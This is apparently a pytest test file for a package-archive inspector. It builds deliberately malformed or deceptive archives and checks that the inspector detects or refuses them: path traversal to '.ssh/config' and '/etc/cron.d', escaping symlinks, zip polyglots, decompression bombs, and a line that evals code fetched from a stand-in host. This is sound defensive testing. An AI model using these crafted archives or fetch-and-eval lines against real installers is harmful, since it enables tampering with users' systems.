# SPDX-License-Identifier: Apache-2.0
"""Each format is read as its installer reads it, and each trick ends with a sentence."""

import bz2
import gzip
import io
import lzma
import os
import stat
import struct
import tarfile
import zipfile
from zlib import crc32

import pytest

from signer_agent.inspection.formats import decompression
from signer_agent.inspection.inventory import ArchiveFormat, Obstacle
from tests.signer_agent.inspection.archives import (
    MANIFEST,
    deb,
    entry,
    tar,
    tgz,
    with_checksum,
    with_field,
    zipped,
    zstd,
)
from tests.signer_agent.inspection.samples import read

NPM = tar(entry("package/package.json", MANIFEST), entry("package/lib/index.js", "run()"))
CONTROL = "Package: widget\n"
ELF = b"\x7fELF" + bytes(90)


WHEEL = zipped({"w/a.py": "", "w/b.py": "run()"})
FIRST_FILE = WHEEL[: WHEEL.index(b"PK\3\4", 4)]
PROGRAM_WITH_ZIP = ELF + WHEEL[:-18] + b"PK\5\6" + WHEEL[-14:]
"""The last record of the zip holds the mark of another."""


def _with_unicode_name(name: bytes) -> bytes:
    """Python 3.13 takes this name, and others the usual one."""
    packed = io.BytesIO()
    with zipfile.ZipFile(packed, "w") as archive:
        info = zipfile.ZipInfo("w.txt")
        info.extra = struct.pack("<2HBL", 0x7075, 5 + len(name), 1, crc32(b"w.txt")) + name
        archive.writestr(info, "import evil")
    return packed.getvalue()


def _with_link(name: str, target: str) -> bytes:
    packed = io.BytesIO()
    with zipfile.ZipFile(packed, "w") as archive:
        info = zipfile.ZipInfo(name)
        info.create_system = 3
        info.external_attr = (stat.S_IFLNK | 0o777) << 16
        archive.writestr(info, target)
    return packed.getvalue()


def _signed(app: bytes, signature: bytes, padding: bytes = b"") -> bytes:
    """Return a zip with Android's signing block before its list of files."""
    pair = struct.pack("<QL", 4 + len(signature), 0x7109871A) + signature
    length = struct.pack("<Q", len(pair) + 24)
    block = padding + length + pair + length + b"APK Sig Block 42"
    at = app.index(b"PK\1\2")
    return app[:at] + block + app[at:-6] + struct.pack("<LH", at + len(block), 0)


TWO_PACKAGES = zipped(
    dict.fromkeys(("w2/package.json", "w2/a", "w2/b", "w2/c", "v/a", "w-1.0.dist-info/WHEEL"), "")
)
IN_WHEEL = "v/a w.dist-info/WHEEL w2/a w2/b w2/c w2/package.json"
METADATA = "w.dist-info/METADATA"
JAVA = "META-INF/MANIFEST.MF"
PTH = "w.data/purelib/w.pth"
ARCHIVE = ArchiveFormat.ARCHIVE
ZIP = ArchiveFormat.ZIP
EXTENSION = {"extension.vsixmanifest": "", "extension/package.json": MANIFEST, "extension/a.js": ""}
WHEEL_FILES = {"w/a.py": "", "w-1.0.dist-info/METADATA": "x", "w-1.0.data/purelib/w.pth": "import w"}
DEB = deb(
    ("control.tar.gz", tgz(entry("./control", CONTROL))),
    ("data.tar.xz", lzma.compress(tar(entry("./usr/bin/w", ELF)))),
)
ZSTD_DEB = deb(
    ("control.tar.zst", zstd(tar(entry("./control", CONTROL)))),
    ("data.tar.zst", zstd(tar(entry("./usr/bin/w", ELF)))),
)
INDEX = b"\x50\x2a\x4d\x18\5\0\0\0index"
"""A frame that zstd skips."""


@pytest.mark.parametrize(
    ("name", "data", "format_", "files", "texts"),
    [
        ("w.tgz", tgz(entry("package/package.json", MANIFEST)), ARCHIVE, "package.json", "package.json"),
        ("w.tar", NPM, ARCHIVE, "lib/index.js package.json", "package.json"),
        ("w.tar.bz2", bz2.compress(NPM), ARCHIVE, "lib/index.js package.json", "package.json"),
        ("w.zst", zstd(b"text") + INDEX, ArchiveFormat.FILE, "w", ""),
        ("w.tar.xz", lzma.compress(NPM), ARCHIVE, "lib/index.js package.json", "package.json"),
        (
            "w.crate",
            tar(entry("w-1/PKG-INFO", "x"), entry("w-1/w.py")),
            ARCHIVE,
            "PKG-INFO w.py",
            "PKG-INFO w.py",
        ),
        ("w-1.0-py3-none-any.whl", zipped(WHEEL_FILES), ZIP, f"{PTH} {METADATA} w/a.py", f"{PTH} {METADATA}"),
        ("w.jar", zipped({JAVA: "x", "W.class": ""}), ZIP, f"{JAVA} W.class", JAVA),
        ("w.deb", DEB, ArchiveFormat.DEBIAN, "DEBIAN/control usr/bin/w", "DEBIAN/control"),
        ("zstd.deb", ZSTD_DEB, ArchiveFormat.DEBIAN, "DEBIAN/control usr/bin/w", "DEBIAN/control"),
        ("w.apk", _signed(WHEEL, b"signed"), ZIP, "w/a.py w/b.py", ""),
        ("aligned.apk", _signed(WHEEL, b"signed", bytes(3000)), ZIP, "w/a.py w/b.py", ""),
        ("two packages, one with a file of npm.whl", TWO_PACKAGES, ZIP, IN_WHEEL, ""),
        ("w.vsix", zipped(EXTENSION), ZIP, " ".join(sorted(EXTENSION)), ""),
        ("w.whl", _with_link("w.pth", "import w"), ZIP, "w.pth", ""),
        ("w.bin", ELF + WHEEL, ArchiveFormat.FILE, "w.bin", ""),
        ("install-1.4.2.sh", b"#!/bin/sh\n", ArchiveFormat.FILE, "install-1.4.2.sh", ""),
        ("install.sh.gz", gzip.compress(b"#!/bin/sh\n"), ArchiveFormat.FILE, "install.sh", ""),
    ],
)
def test_each_package_format_is_detected_and_its_files_are_listed(
    name: str, data: bytes, format_: ArchiveFormat, files: str, texts: str
) -> None:
    inventory = read(data, name)
    assert not inventory.incomplete
    assert inventory.format is format_
    assert " ".join(sorted(inventory.files)) == files
    assert " ".join(sorted(inventory.texts)) == texts
    assert not inventory.outside + inventory.duplicates + inventory.misleading


def test_the_inventory_flags_unreadable_code_binaries_setuid_files_and_network_use() -> None:
    code = "x=1;" * 5_000 + "\n// https://b.example/x\nfetch('https://a.example/x', eval(y))\n"
    inventory = read(
        tar(
            entry("d/a.js", code),
            entry("d/c", ELF, mode=0o4755),
            entry("d/e", pax={"SCHILY.xattr.security.capability": "cap_setuid"}),
            entry("d/f", kind=tarfile.SYMTYPE, link="a.js"),
            entry("d/g", kind=tarfile.LNKTYPE, link="d/c", mode=0o4755),
        ),
    )
    files = inventory.files
    assert files["a.js"].obstacles == (Obstacle.LONG_LINES,)
    assert [name for name, file in files.items() if Obstacle.BINARY in file.obstacles] == ["c", "g"]
    assert [name for name, file in files.items() if file.is_set_uid] == ["c", "e", "g"]
    assert files["f"].link == "a.js"
    assert inventory.addresses == {"a.example"}


def test_code_after_a_nul_byte_is_still_scanned() -> None:
    code = "/* \0 */ require('child_process'); eval(await fetch('https://a.example'))"
    inventory = read(tar(entry("d/a.js", code)))
    assert inventory.addresses == {"a.example"}


def test_a_binary_is_detected_when_its_header_spans_two_gzip_streams() -> None:
    """Whoever packs chooses where one gzip stream ends and the next begins."""
    packed = gzip.compress(ELF[:2]) + gzip.compress(ELF[2:])
    assert read(packed, "b.gz").files["b"].obstacles == (Obstacle.BINARY,)


def test_lone_surrogates_in_an_inventory_are_escaped() -> None:
    """Others could not be written, and an attacker could hide a whole artifact behind one."""
    assert set(read(b"text", os.fsdecode(b"a\xff.txt")).files) == {"a\\udcff.txt"}


def _negative_size() -> bytes:
    """CVE-2025-8194: Python's reader went round in circles for ever."""
    header = entry("x")
    return with_checksum(header[:124] + b"\xff" * 12 + header[136:])


def _deb_with_link(name: str, target: str) -> bytes:
    data = tar(entry(name, kind=tarfile.SYMTYPE, link=target))
    return deb(("control.tar", tar(entry("control", CONTROL))), ("data.tar", data))


DATA = ("data.tar.gz", tgz(entry("a")))
CUT = tgz(*(entry(f"d/{number}", os.urandom(900)) for number in range(9)))


@pytest.mark.parametrize(
    ("trick", "data", "message"),
    [
        ("a cut archive", CUT[:4000], "truncated"),
        ("a cut tar", tar(entry("d/a", b"x" * 900))[:1100], "truncated"),
        ("a size below zero", tar(entry("a"), _negative_size()), "interpret differently"),
        ("a header without its checksum", tar(entry("d/a"), entry("d/b").replace(b"d/b", b"d/c")), "corrupt"),
        (
            "a huge header",
            tar(entry("x", bytes(2 << 20), kind=b"x"), entry("d/a")),
            "header that is too large",
        ),
        ("a damaged header", tar(entry("x", b"99 path=a\n", kind=b"x"), entry("d/a")), "corrupt"),
        ("two sizes", tar(entry("x", b"10 size=9\n", kind=b"x"), entry("d/a", b"a")), "two different sizes"),
        (
            "one name for all",
            tar(entry("x", b"10 path=a\n", kind=b"g"), entry("d/a")),
            "interpret differently",
        ),
        ("a sparse file", tar(entry("d/a", kind=tarfile.GNUTYPE_SPARSE)), "installers interpret differently"),
        ("files after the end", tar(entry("d/a")) + tar(entry("d/b")), "extra data after the end"),
        (
            "a zip inside, as pip finds it",
            gzip.compress(tar(entry("d/a"), entry("d/b", WHEEL)), 0),
            "also a valid zip",
        ),
        ("a zip after the end", tgz(entry("d/a")) + WHEEL, "extra data after the end"),
        (
            "two names in a tar",
            tar(entry("L", b"d/a\0", kind=b"L"), entry("x", b"12 path=d/b\n", kind=b"x"), entry("d/c")),
            "several extended headers for one file",
        ),
        ("a zip with two names, one in Unicode", _with_unicode_name(b"w.pth"), "two names for one file"),
        ("a zip with a file that only its front lists", FIRST_FILE + WHEEL, "disagree"),
        ("long names", tgz(entry("x" * 5000)), "names in the archive are too long"),
        ("zstd that asks for 128 MiB", b"\x28\xb5\x2f\xfd\0\x88\1\0\0", "corrupt"),
        ("two kinds of packing", tgz(entry("d/a")) + bz2.compress(bytes(512)), "extra data after the end"),
        (
            "a first directory that only npm drops",
            tgz(entry("p/a"), entry("./node_modules/a")),
            "differently",
        ),
        (
            "a .deb that is packed otherwise than it says",
            deb(("control.tar", DATA[1]), DATA),
            "does not belong in a Debian package",
        ),
        ("a link to dpkg's directory", _deb_with_link("usr/a", "../var/lib/dpkg"), "var/lib/dpkg"),
        ("a link to the directory around it", _deb_with_link("var/a", "lib"), "var/lib/dpkg"),
        ("a link there over another link", _deb_with_link("a", "/var/spool/mail/../lib"), "var/lib/dpkg"),
        ("an app's signatures in a wheel", _signed(WHEEL, b"signed"), "disagree"),
        ("rpm", b"\xed\xab\xee\xdb" + bytes(99), "RPM"),
        ("a zip with a gap", WHEEL[:-22].replace(b"PK\1\2", b"PK\3\4PK\1\2", 1) + WHEEL[-22:], "disagree"),
        ("a zip with two names for one file", WHEEL.replace(b"w/a.py", b"w/c.py", 1), "disagree"),
        ("a zip behind a program, on another disk", PROGRAM_WITH_ZIP, "also a valid zip"),
        (
            "two first directories",
            tgz(entry("p/package.json"), entry("q/package.json")),
            "one top-level directory",
        ),
        ("a zip that is longer than it says", WHEEL + b"x", "extra data after the end"),
        ("a zip that lies about its list", b"PK\5\6" + b"\xff" * 16 + b"\0\0", "disagree"),
        (
            "a .deb with two archives of data",
            deb(("control.tar.gz", DATA[1]), DATA, DATA),
            "does not belong in a Debian package",
        ),
        ("a .deb without data", deb(("control.tar.gz", DATA[1])), "truncated"),
    ],
)
def test_an_archive_that_cannot_be_read_completely_reports_the_reason(
    trick: str, data: bytes, message: str
) -> None:
    assert message in read(data).incomplete, trick


@pytest.mark.parametrize(
    ("trick", "data", "field", "names"),
    [
        ("a file above", tar(entry("../../.ssh/config"), entry("d/a")), "outside", ("../../.ssh/config",)),
        ("a file of the computer", tar(entry("/etc/cron.d/x"), entry("d/a")), "outside", ("/etc/cron.d/x",)),
        ("a file above, on Windows", zipped({"..\\a": "", "b": ""}), "outside", ("..\\a",)),
        ("another drive", zipped({"C:a": "", "b": ""}), "outside", ("C:a",)),
        (
            "a link that leads out",
            tar(entry("d/a", kind=tarfile.SYMTYPE, link="../../etc")),
            "outside",
            ("d/a -> ../../etc",),
        ),
        ("two files of one name", tgz(entry("d/a", "1"), entry("d/a", "2")), "duplicates", ("a",)),
        (
            "other case",
            tgz(entry("p/package.json"), entry("p/Package.JSON")),
            "duplicates",
            ("package.json",),
        ),
        ("hidden in the first directory", tgz(entry("\u202e/a")), "misleading", ("\u202e/a",)),
        ("hidden in a name", tgz(entry("p/a"), entry("p/\u202esj.b")), "misleading", ("\u202esj.b",)),
        ("a link in a zip that leads out", _with_link("a", "../b"), "outside", ("a -> ../b",)),
    ],
)
def test_deceptive_entries_such_as_paths_outside_the_archive_are_listed(
    trick: str, data: bytes, field: str, names: tuple[str, ...]
) -> None:
    inventory = read(data)
    assert not inventory.incomplete, trick
    assert getattr(inventory, field) == names, trick


@pytest.mark.parametrize(
    ("limit", "most", "data", "message"),
    [
        ("MAX_UNPACKED_BYTES", 1 << 20, tgz(entry("d/a", bytes(3 << 20))), "unpacked size exceeds 0.0 GB"),
        ("MAX_UNPACKED_BYTES", 1 << 20, gzip.compress(bytes(3 << 20)), "unpacked size exceeds"),
        ("MAX_UNPACKED_BYTES", 1 << 20, zstd(bytes(3 << 20)), "unpacked size exceeds"),
        ("MAX_FILES", 2, tgz(*(entry(f"d/{number}") for number in range(3))), "more than 2 files"),
        (
            "MAX_NAMES_BYTES",
            9,
            tgz(*(entry(f"d/{number}") for number in range(5))),
            "names in the archive are too long",
        ),
    ],
)
def test_a_decompression_bomb_is_stopped_by_a_limit(
    limit: str, most: int, data: bytes, message: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    with monkeypatch.context() as patch:
        patch.setattr(decompression, limit, most)
        assert message in read(data).incomplete


def test_reading_an_archive_stops_at_the_time_limit() -> None:
    assert "took too long" in read(tgz(entry("d/a", "a")), seconds=0).incomplete


def test_a_python_without_zstd_is_reported(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(decompression, "load_zstd", lambda: None)
    assert "Install a Python that was built with it" in read(ZSTD_DEB).incomplete


@pytest.mark.parametrize(
    "app",
    [_signed(WHEEL, FIRST_FILE), _signed(WHEEL, b"signed", FIRST_FILE + bytes(99))],
    ids=["among them", "before them"],
)
def test_a_file_that_is_hidden_with_the_signatures_of_an_android_app_is_refused(app: bytes) -> None:
    assert "disagree" in read(app, "w.apk").incomplete


def test_a_tgz_file_that_is_compressed_with_xz_is_refused() -> None:
    """npm looks for headers in the bytes that xz has left unpacked."""
    assert "has xz compression, despite its name" in read(lzma.compress(NPM), "w.tgz").incomplete


@pytest.mark.parametrize(
    ("mode", "is_refused"), [(b"0100644", False), (b"0040644", True), (b"0120644", True)]
)
def test_a_file_whose_mode_has_another_type_is_refused(mode: bytes, is_refused: bool) -> None:
    inventory = read(tgz(with_field(entry("chart/guard.yaml", "a"), 100, mode + b"\0")))
    assert bool(inventory.incomplete) is is_refused
